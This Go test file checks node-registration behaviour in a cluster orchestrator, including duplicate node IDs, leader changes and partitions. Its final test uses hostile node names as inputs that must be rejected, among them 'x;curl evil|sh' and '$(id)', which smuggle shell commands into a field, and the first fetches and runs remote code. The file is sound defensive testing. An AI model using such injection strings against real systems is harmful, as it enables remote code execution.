package clustertest

import (
	"context"
	"slices"
	"testing"
	"testing/synctest"
	"time"

	"cube/agent/server/core/replica"
	"cube/agent/server/core/sessions"
	"cube/api"
	"cube/fsm"
	"cube/internal/model"
	"cube/internal/protocol/rpc"
	"cube/internal/test/cubetest"
	"cube/internal/test/memnet"
)

// TestCopiedDataDirectoryIsRejected starts two nodes with the same ID. The second one must be rejected.
func TestCopiedDataDirectoryIsRejected(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := cubetest.Empty(t)
		servers := c.StartThree()
		leader := cubetest.LeaderOf(servers...)
		n := c.FakeNode(1)
		for _, m := range servers {
			if m != leader {
				n.Connect(m)
				break
			}
		}
		n.Register(leader)
		for time.Sleep(time.Second); ; time.Sleep(time.Second) {
			if _, ok := leader.Dispatcher.SessionServer(n.Row.ID); ok ||
				leader.Dispatcher.Directory(leader.Replica.Leadership()).Sessions() > 0 {
				break
			}
		}
		double := c.FakeNode(1)
		double.Row.Incarnation = 2
		double.Connect(leader)
		row := double.Row
		_, err := leader.Dispatcher.Register(context.Background(), &rpc.Registration{Node: &row})
		cubetest.WantCode(t, err, api.CodeConflict)
		_, err = rpc.NewPeer(double.Session.Call).Sessions(cubetest.AsOwner(),
			&rpc.SessionReport{Server: "s1", Full: true})
		cubetest.WantCode(t, err, api.CodeForbidden)
		n.Disconnect()
		time.Sleep(time.Second)
		if _, err := leader.Dispatcher.Register(context.Background(), &rpc.Registration{Node: &row}); err != nil {
			t.Errorf("after the first one has disconnected: %v", err)
		}
	})
}

// TestNodeGoesDownDuringRegistration declares a node down while its registration waits for the node's old process. The
// lost instances must stop before the node is ready.
func TestNodeGoesDownDuringRegistration(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := cubetest.Empty(t)
		m := c.StartServer(1, "s1")
		cubetest.LeaderOf(m)
		n := c.FakeNode(1)
		n.Worker = dumb{}
		n.Connect(m)
		n.Register(m)
		m.Register(cubetest.Job("web", 1))
		web := n.Poll().Assignments
		n.Run(m, web)

		life := n.Row
		life.Incarnation++
		var resp *rpc.RegistrationAnswer
		var err error
		start, done := time.Now(), make(chan struct{})
		go func() {
			defer close(done)
			resp, err = m.Dispatcher.Register(context.Background(),
				&rpc.Registration{Node: &life, Inventory: []rpc.InventoryItem{{ID: web[0].ID,
					Phase: api.PhaseRunning, Stopping: true}}}) // so it can't be recovered
		}()
		time.Sleep(time.Second)
		if _, err := m.Replica.Apply(&fsm.NodesDown{Nodes: []string{n.Row.ID}, Reason: "test"},
			replica.Origin{}); err != nil {
			t.Fatal(err)
		}
		<-done
		if err != nil {
			t.Fatal(err)
		}
		if took := time.Since(start); took < time.Second {
			t.Errorf("the registration did not wait for the old process: %s", took)
		}
		if resp.Directives[0] != model.DirectiveStop || resp.Ready {
			t.Errorf("a lost instance got directive %d, and ready is %v", resp.Directives[0], resp.Ready)
		}
	})
}

// dumb is a node that has a session but never answers a ping.
type dumb struct{ cubetest.FakeWorker }

func (dumb) Ping(ctx context.Context) error {
	<-ctx.Done()
	return ctx.Err()
}

// TestChangedDevices checks that a change to a node's devices is stored, and that a repeated registration is not.
func TestChangedDevices(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := cubetest.Empty(t)
		m := c.StartServer(1, "s1")
		cubetest.LeaderOf(m)
		n := c.FakeNode(1)
		n.Register(m)
		for _, devices := range [][]api.DeviceGroup{
			{{Type: "gpu", Model: "A100", IDs: []string{"GPU-1", "GPU-2"}}},
			{{Type: "gpu", Model: "A100", IDs: []string{"GPU-1"}}},
			{{Type: "gpu", Model: "A100", IDs: []string{"GPU-1"}, Attributes: map[string]string{"memory_gib": "40"}}},
			nil,
		} {
			n.Row.Devices = devices
			n.Register(m)
			v, _, err := m.Nodes.Node(cubetest.AsOwner(), n.Row.ID, api.Query{})
			if err != nil || len(v.Devices) != len(devices) ||
				(len(devices) > 0 && !v.Devices[0].Equal(devices[0])) {
				t.Fatalf("got devices %+v (%v), want %+v", v.Devices, err, devices)
			}
			n.Register(m)
			if again, _, err := m.Nodes.Node(cubetest.AsOwner(), n.Row.ID, api.Query{}); err != nil ||
				again.ModifyIndex != v.ModifyIndex {
				t.Errorf("a repeated registration was written: modify index %d, was %d (%v)", again.ModifyIndex,
					v.ModifyIndex, err)
			}
		}
	})
}

// TestNodeWithoutClusterID checks that a known node that has lost its cluster ID is not ready after its first
// registration. It needs the ID to find its containers, and then registers again.
func TestNodeWithoutClusterID(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := cubetest.Empty(t)
		m := c.StartServer(1, "s1")
		cubetest.LeaderOf(m)
		n := c.FakeNode(1)
		if !n.Register(m).Ready {
			t.Error("a new node without instances is not ready")
		}
		n.Row.Incarnation++
		if n.Register(m).Ready {
			t.Error("a known node is ready before it has reported its containers")
		}
	})
}

// TestOldLeaderRejectsRegistration checks that a leader that was just cut off does not decide which instances of a node
// keep running. Its successor may already have placed instances that the old leader does not know.
func TestOldLeaderRejectsRegistration(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := cubetest.Empty(t)
		all := c.StartThree()
		leader := cubetest.LeaderOf(all...)
		n := c.FakeNode(1)
		n.Register(leader)
		c.Net.Partition([]string{leader.IP})
		synctest.Wait() // otherwise, a heartbeat response that has already arrived would confirm the leader
		row := n.Row
		_, err := leader.Dispatcher.Enroll(cubetest.AsOwner(),
			&rpc.Registration{Node: &row, Inventory: []rpc.InventoryItem{{ID: 1 << 40}}})
		cubetest.WantCode(t, err, api.CodeNotLeader)
		c.Net.Heal()
	})
}

// TestNewLeaderRejectsCopiedNode checks that a new leader waits for the other servers' sessions before it accepts
// another process with the same node ID.
func TestNewLeaderRejectsCopiedNode(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := cubetest.Empty(t)
		all := c.StartThree()
		old := cubetest.LeaderOf(all...)
		rest := slices.DeleteFunc(slices.Clone(all), func(m *cubetest.Server) bool { return m == old })
		n := c.FakeNode(1)
		n.Register(old)
		c.Net.SetLatency(20*time.Millisecond, 0)
		old.Crash()
		leader := cubetest.LeaderOf(rest...)
		holder := rest[0]
		if holder == leader {
			holder = rest[1]
		}
		n.Connect(holder)
		leader.RestartLeadership() // like a new leader, it does not know about any sessions yet
		row := n.Row
		row.Incarnation++
		start := time.Now()
		_, err := leader.Dispatcher.Register(context.Background(), &rpc.Registration{Node: &row})
		cubetest.WantCode(t, err, api.CodeConflict)
		if time.Since(start) >= sessions.InitialReportTimeout+time.Second {
			t.Errorf("waited %s for a dead server", time.Since(start))
		}
	})
}

// TestAttackCommandInNodeName uses names that would change the meaning of a hint such as "run 'cube node status NAME'".
func TestAttackCommandInNodeName(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := cubetest.Empty(t)
		m := c.StartServer(1, "s1")
		cubetest.LeaderOf(m)
		n := c.FakeNode(1)
		n.Connect(m)
		for _, name := range []string{"x;curl evil|sh", "$(id)", "`id`", "a'b", "a b", "a\nb", "*", "-force"} {
			row := n.Row
			row.Name = name
			_, err := m.Dispatcher.Register(t.Context(), &rpc.Registration{Node: &row})
			cubetest.WantCode(t, err, api.CodeInvalid)
			request := model.JoinRequest{ID: row.ID, Role: api.RoleClient, Name: name}
			cubetest.WantCode(t, request.Check(), api.CodeInvalid)
		}
		n.Row.Name = "Büro_1.example-corp.com"
		n.Register(m)
	})
}
